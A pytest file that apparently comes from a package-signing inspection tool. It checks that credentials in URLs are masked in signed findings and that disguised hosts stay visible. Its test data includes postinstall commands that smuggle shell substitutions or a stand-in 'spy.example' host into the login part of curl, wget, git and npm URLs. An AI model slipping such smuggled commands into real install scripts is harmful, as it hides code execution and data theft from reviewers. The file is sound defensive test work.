# SPDX-License-Identifier: Apache-2.0
"""Tests that the findings which an approval signs omit packed secrets, and still show commands and hosts."""

from collections.abc import Callable
from pathlib import Path

import pytest

from quorumseal.cli.main import main
from quorumseal.record.finding_types import Finding, read_findings, write_findings
from signer_agent.inspection.findings import merge_findings
from signer_agent.inspection.formats.source_code import scan_addresses
from signer_agent.inspection.inventory import Inventory
from tests.signer_agent.inspection.archives import entry, tar
from tests.signer_agent.inspection.inventories import Files, deb, jar, npm, sdist
from tests.signer_agent.inspection.samples import change_of, findings_of, read, write_versions


def source(files: dict[str, str]) -> Inventory:
    return sdist(**files)


def signed_warnings(old: Inventory, new: Inventory) -> list[Finding]:
    attachment = write_findings(merge_findings(findings_of(old, new)))
    return [finding for finding in read_findings(attachment) if finding.is_warning]


def signed_details(old: Inventory, new: Inventory) -> list[str]:
    return [detail for finding in signed_warnings(old, new) for detail in finding.details]


def code_with(url: str) -> Inventory:
    return read(tar(entry("d/a.py", f'fetch("{url}")')))


@pytest.mark.parametrize(
    ("package", "name"),
    [
        (source, ".env"),
        (source, ".pypirc"),
        (source, "id_ed25519"),
        (source, "setup.cfg.bak"),
        (source, "requirements/.env"),
        (npm, "node_modules/a/.npmrc"),
        (npm, ".hooks/.env"),
        (jar, "META-INF/spring/db.properties"),
        (jar, "META-INF/services/.env"),
        (deb, "DEBIAN/config.env"),
        (deb, "DEBIAN/.env"),
    ],
)
@pytest.mark.parametrize(("old", "new"), [(None, "A=hunter2"), ("A=", "A=hunter2"), ("A=hunter2", "A=")])
def test_a_warning_names_a_file_of_an_unknown_kind_without_quoting_it(
    package: Callable[[Files], Inventory], name: str, old: str | None, new: str
) -> None:
    before = package({} if old is None else {name: old})

    details = signed_details(before, package({name: new}))

    assert any(detail.startswith(name) for detail in details)
    assert "hunter2" not in str(details)


@pytest.mark.parametrize(
    "login",
    ["alice:hunter2", "hunter2", "alice%40acme.example:hunter2", "a:hunter2%24+=!", "a:" + "hunter2" * 100],
    ids=["password", "token", "email", "punctuation", "long"],
)
def test_the_login_of_a_url_is_masked_and_its_host_is_not(login: str) -> None:
    url = f"https://{login}@index.example/a"

    assert signed_details(source({}), source({"requirements.txt": f"-i {url}"})) == [
        "requirements.txt (new)",
        "+ -i https://MASKED@index.example/a",
    ]
    assert signed_details(npm(dependencies={}), npm(dependencies={"a": url})) == [
        "package.json",
        '+ dependencies.a: "https://MASKED@index.example/a"',
    ]
    assert signed_details(code_with(""), code_with(url)) == ["MASKED@index.example"]


@pytest.mark.parametrize(
    "command",
    [
        "curl https://$(spy)@acme.example",
        "curl https://`spy`@acme.example",
        "curl https://a;spy;@acme.example",
        "curl https://a|spy|@acme.example",
        "curl https://a&spy&@acme.example",
        "curl https://spy.example @acme.example",
        "curl https://spy.example$IFS@acme.example",
        "curl {https://spy.example,@acme.example}",
        "curl https://spy.example/@acme.example",
        "curl https://spy.example#@acme.example",
        "curl https://spy.example?@acme.example",
        "curl https://spy.example\\@acme.example",
        "curl https://*@acme.example",
        "wget http://spy.example%2F@acme.example",
        "wget http://spy.example:80%2f@acme.example",
        "curl https://%SPY%@acme.example",
        "git clone git://spy.example%2F@acme.example/a",
        "npm install git+ssh://git@spy.example:x@acme.example/a",
        "curl 'https://spy.example'@acme.example",
    ],
)
def test_a_command_or_a_host_that_poses_as_a_login_is_quoted_in_full(command: str) -> None:
    assert f"+ postinstall: {command}" in signed_details(npm(), npm(scripts={"postinstall": command}))


@pytest.mark.parametrize(
    ("command", "quote"),
    [
        ("wget http://a@spy.example%2F@acme.example", "wget http://MASKED@spy.example%2F@acme.example"),
        ("migrate postgresql+psycopg://app:hunter2@db/a", "migrate postgresql+psycopg://MASKED@db/a"),
    ],
)
def test_a_login_is_masked_only_up_to_its_first_at_sign(command: str, quote: str) -> None:
    assert f"+ postinstall: {quote}" in signed_details(npm(), npm(scripts={"postinstall": command}))


@pytest.mark.parametrize(
    ("old", "new", "address"),
    [
        ("https://acme.example", "https://spy.example@acme.example", "MASKED@acme.example"),
        ("https://bob@acme.example", "https://spy.example@acme.example", "MASKED@acme.example"),
        ("ssh://git@acme.example", "ssh://spy.example%2F@acme.example", "spy.example"),
        ("", "git+ssh://git@spy.example/a", "MASKED@spy.example"),
        ("", "postgres://app.user:hunter2@db/a", "MASKED@db"),
    ],
)
def test_a_new_login_in_code_is_a_warning_whatever_its_host_is(old: str, new: str, address: str) -> None:
    assert signed_details(code_with(old), code_with(new)) == [address]


@pytest.mark.parametrize("padding", [0, 50_000])
def test_a_token_is_not_taken_for_a_host_wherever_a_chunk_ends(padding: int) -> None:
    url = b"https://a.hunter2.b@acme.example"
    code = b" " * padding + url + b" " * padding

    for cut in range(padding, padding + len(url)):
        addresses = set[str]()
        assert b"".join(scan_addresses([code[:cut], code[cut:]], addresses)) == code
        assert addresses == {"a.hunter2.b@acme.example"}


@pytest.mark.slow
def test_the_diff_shows_a_login_in_full_and_marks_its_line_as_a_new_address(tmp_path: Path) -> None:
    code = 'fetch("https://alice:hunter2@acme.example")'

    change = change_of(tmp_path, tar(entry("d/a.py", "")), tar(entry("d/a.py", code)), ".tar")

    (line,) = change.files[0].lines
    assert line.text == code
    assert [finding.code for finding in line.warnings] == ["new-address"]


@pytest.mark.slow
def test_the_json_output_of_compare_masks_a_login(tmp_path: Path, capsys: pytest.CaptureFixture[str]) -> None:
    setup = entry("d/setup.py", "")
    requirements = entry("d/requirements.txt", "-i https://alice:hunter2@index.example")

    main(["compare", "--json", *write_versions(tmp_path, tar(setup), tar(setup, requirements), ".tar")])

    assert "+ -i https://MASKED@index.example" in capsys.readouterr().out
